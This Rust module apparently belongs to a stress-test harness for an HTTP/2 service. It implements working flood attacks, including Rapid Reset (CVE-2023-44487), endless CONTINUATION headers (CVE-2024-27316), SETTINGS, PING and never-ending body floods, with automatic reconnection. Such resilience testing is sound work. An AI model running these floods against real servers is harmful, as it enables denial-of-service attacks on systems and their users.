//! Floods of HTTP/2 frames over established connections, as fast as the node accepts them. When the node
//! closes a connection, the flood continues on a new one.

use std::io;
use std::time::{Duration, Instant};

use super::wire::{self, Wire};
use crate::tls::Pass;

/// Frames sent in one write.
const BATCH: u32 = 64;
/// The largest frame that every HTTP/2 receiver accepts.
const FRAME_BYTES: usize = 16 << 10;
/// Pause after a connection was refused.
const PAUSE: Duration = Duration::from_millis(20);

#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Flood {
    /// Headers of 256 KiB.
    OversizedHeaders,
    /// Headers that never end (CVE-2024-27316).
    EndlessHeaders,
    /// Calls that are cancelled at once (CVE-2023-44487).
    RapidReset,
    Settings,
    Pings,
    /// Calls with a body that never ends.
    EndlessBodies,
}

/// The totals of a flood.
#[derive(Clone, Copy, Debug, Default)]
pub struct Toll {
    pub connections: u64,
    /// Connections that the node refused or closed.
    pub ended: u64,
    pub frames: u64,
    pub bytes: u64,
}

impl Flood {
    pub const ALL: [Flood; 6] = [
        Flood::OversizedHeaders,
        Flood::EndlessHeaders,
        Flood::RapidReset,
        Flood::Settings,
        Flood::Pings,
        Flood::EndlessBodies,
    ];

    /// Floods the node for `time`.
    pub async fn run(self, pass: Pass, node: String, time: Duration) -> Toll {
        let end = Instant::now() + time;
        let mut toll = Toll::default();
        while Instant::now() < end {
            toll.connections += 1;
            if self.pour(&pass, &node, end, &mut toll).await.is_err() {
                toll.ended += 1;
                tokio::time::sleep(PAUSE).await;
            }
        }
        toll
    }

    /// Uses one connection until it is closed or the time is over.
    async fn pour(self, pass: &Pass, node: &str, end: Instant, toll: &mut Toll) -> io::Result<()> {
        let mut wire = Wire::open(pass, node).await?;
        let mut stream = 1;
        let mut is_first = true;
        while Instant::now() < end {
            let (bytes, frames) = self.batch(&mut stream, is_first);
            is_first = false;
            wire.send(&bytes).await?;
            toll.frames += u64::from(frames);
            toll.bytes += bytes.len() as u64;
            if wire.is_ended().await {
                return Err(io::ErrorKind::ConnectionReset.into());
            }
        }
        Ok(())
    }

    fn batch(self, stream: &mut u32, is_first: bool) -> (Vec<u8>, u32) {
        let mut bytes = Vec::new();
        let block = wire::call("/rustykv.v1.Trust/Admit");
        match self {
            Flood::OversizedHeaders => {
                bytes.extend(wire::frame(wire::HEADERS, 0, *stream, &block));
                for number in 0..16 {
                    let flags = if number == 15 { wire::END_HEADERS } else { 0 };
                    bytes.extend(wire::frame(
                        wire::CONTINUATION,
                        flags,
                        *stream,
                        &wire::header(number, FRAME_BYTES - 64),
                    ));
                }
                *stream += 2;
                (bytes, 17)
            }
            Flood::EndlessHeaders => {
                if is_first {
                    bytes.extend(wire::frame(wire::HEADERS, 0, 1, &block));
                }
                for number in 0..BATCH {
                    // Small ones, because the cost lies in their number.
                    bytes.extend(wire::frame(wire::CONTINUATION, 0, 1, &wire::header(number.into(), 1)));
                }
                (bytes, BATCH)
            }
            Flood::RapidReset => {
                for _ in 0..BATCH {
                    bytes.extend(wire::frame(wire::HEADERS, wire::END_HEADERS, *stream, &block));
                    bytes.extend(wire::frame(wire::RST_STREAM, 0, *stream, &8u32.to_be_bytes()));
                    *stream += 2;
                }
                (bytes, 2 * BATCH)
            }
            Flood::Settings => {
                // SETTINGS_MAX_CONCURRENT_STREAMS, which costs the receiver nothing but the acknowledgement.
                for number in 0..BATCH {
                    bytes.extend(wire::frame(
                        wire::SETTINGS,
                        0,
                        0,
                        &[&[0, 3][..], &(100 + number).to_be_bytes()].concat(),
                    ));
                }
                (bytes, BATCH)
            }
            Flood::Pings => {
                for number in 0..BATCH {
                    bytes.extend(wire::frame(wire::PING, 0, 0, &u64::from(number).to_be_bytes()));
                }
                (bytes, BATCH)
            }
            Flood::EndlessBodies => {
                if is_first {
                    // The announced length is the longest that a node accepts, so that it waits for the end
                    // of the message.
                    let prefix = [&[0][..], &(16u32 << 10).to_be_bytes()].concat();
                    for _ in 0..BATCH {
                        bytes.extend(wire::frame(wire::HEADERS, wire::END_HEADERS, *stream, &block));
                        bytes.extend(wire::frame(wire::DATA, 0, *stream, &prefix));
                        *stream += 2;
                    }
                }
                for number in 0..BATCH {
                    bytes.extend(wire::frame(wire::DATA, 0, 1 + 2 * number, &[0]));
                }
                (bytes, BATCH)
            }
        }
    }
}

impl Toll {
    pub fn and(self, other: Toll) -> Toll {
        Toll {
            connections: self.connections + other.connections,
            ended: self.ended + other.ended,
            frames: self.frames + other.frames,
            bytes: self.bytes + other.bytes,
        }
    }
}
